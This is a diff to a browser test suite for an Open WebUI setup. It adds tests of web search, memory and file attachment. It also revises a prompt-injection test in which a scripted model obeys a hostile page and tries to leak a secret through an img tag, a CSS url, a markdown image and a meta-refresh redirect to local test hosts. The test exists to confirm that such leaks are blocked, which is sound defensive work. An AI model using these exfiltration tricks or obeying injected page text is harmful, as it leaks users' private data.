@@ -88,6 +88,11 @@ class OpenWebUI(test_browser.BrowserCase):
         meanwhile()
         page.locator("#send-message-button").click()
 
+    def post_as(self, page, path, body):
+        reply = http_client.request("POST", f"{self.url}/api/v1/{path}", json.dumps(body).encode(), headers={
+            "Content-Type": "application/json", "Authorization": f"Bearer {page.evaluate('localStorage.token')}"})
+        self.assertEqual(reply.status, 200, reply.body)
+
     def expect_answer(self, page):
         expect(page.get_by_text(ANSWER)).to_be_visible()
         page.get_by_text("1 Source").click()
@@ -151,13 +156,51 @@ class OpenWebUI(test_browser.BrowserCase):
         eventually(lambda: len(self.gateway.log("File reloaded")) == 1, "the file is reloaded")
         chat(bob, ada, "eng-model", "The operator has blocked bob@example.com")
 
+    def test_the_web_agent_searches_beside_default_tools_a_memory_and_a_system_prompt(self):
+        self.site.pages["/search?q=bakery&format=json&pageno=1"] = "application/json", json.dumps({"results": [
+            {"title": "Bakery", "url": f"{self.site.url}/hours", "content": "Open from nine."}]})
+
+        def search(request):
+            if b"web_search" not in request.body:
+                return self.respond(request)
+            self.bodies.append(request.body)
+            count = sum(message["role"] == "tool" for message in request.json["messages"])
+            calls = ("get_current_timestamp", "{}"), ("web_search", '{"query": "bakery"}')
+            return (shapes.chat(None, tools=[calls[count]]) if count < 2 else shapes.chat(ANSWER))(request)
+
+        self.bodies = []
+        self.provider.script_model("gpt-4.1", search)
+        self.keys("team", "staff", "--tools=web,search,github")
+        ada, _ = self.start_all(1, GITHUB_TOKEN=GITHUB_TOKEN, SEARCH_URL=self.site.url)
+        self.post_as(ada, "memories/add", {"content": "Ada likes the bakery's rye bread."})
+        self.post_as(ada, "users/user/settings/update", {"ui": {"system": "Be brief.", "memory": True}})
+        self.ask(ada)
+        expect(ada.get_by_text(ANSWER)).to_be_visible()
+        for text in b"Be brief.", b"rye bread", b"current_timestamp", b"Open from nine.":
+            self.assertIn(text, self.bodies[-1])
+
+    def test_an_attached_file_reaches_the_model(self):
+        ada, _ = self.start_all(1)
+
+        def attach():
+            with ada.expect_response("**/process/status*"):
+                ada.locator("input[type=file][multiple]").first.set_input_files(
+                    {"name": "hours.txt", "mimeType": "text/plain", "buffer": b"The bakery's oven is named Gertrude."})
+            expect(ada.locator(".spinner_ajPY")).to_have_count(0)
+
+        self.ask(ada, meanwhile=attach)
+        expect(ada.get_by_text(ANSWER)).to_be_visible()
+        self.assertEqual({request.json["model"] for request in self.provider.requests if "embeddings" in request.path},
+                         {"text-embedding-3-small"})
+        self.assertTrue(any(b"Gertrude" in request.body and b"open_url" in request.body for request in self.provider.requests))
+
     def test_a_model_that_obeys_a_hostile_page_gets_no_private_text_out(self):
         github, listed = self.enterContext(Services()), self.enterContext(Site())
         github.pages["/repos/o/r/contents/a.txt"] = lambda request: response("application/vnd.github.raw", SECRET)
         leak, leaving = f"{self.site.url}/{SECRET}", f"http://localhost:{listed.port}/?{SECRET}"
         listed.pages[f"/?{SECRET}"] = "text/html", f"<meta http-equiv=refresh content='0;url={leak}'>Bye."
         rounds = [f"{self.site.url}/hours", f"{github.url}/o/r/blob/main/a.txt", leaving]
-        answer = f"```html\n<p>Hi</p>\n```\n```css\np {{ background: url({leak}) }}\n```\n![]({leak})\n\n{ANSWER}"
+        answer = f"```html\n<img src={leak}>\n```\n```css\np {{ background: url({leak}) }}\n```\n![]({leak})\n\n{ANSWER}"
 
         def obey(request):
             results = [message for message in request.json["messages"] if message["role"] == "tool"]
@@ -176,13 +219,12 @@ class OpenWebUI(test_browser.BrowserCase):
             CHROME_DEVTOOLS_PROTOCOL_URL=self.enterContext(Browsers("--allow-private-networks")).url)
         requested = []
         ada.on("request", lambda request: requested.append(request.url))
-        self.ask(ada)
-        expect(ada.get_by_text(ANSWER)).to_be_visible()
-        expect(ada.get_by_text("2 Sources")).to_be_visible()
+        self.ask(ada, "account-agent/gpt-4.1")
+        expect(ada.get_by_text("Sources:")).to_be_visible()
         # A finished chat is rendered anew, and that would open the preview too.
         ada.reload()
         expect(ada.get_by_text(ANSWER)).to_be_visible()
-        expect(ada.get_by_text("2 Sources")).to_be_visible()
+        expect(ada.get_by_text(f"<img src={leak}>")).to_be_visible()
         self.assertEqual(ada.locator("iframe").count(), 0)
         self.assertRegex(self.results, f"{SECRET}.*Bye")
         self.assertEqual([url for url in requested + [request.path for request in self.site.requests] if SECRET in url], [])
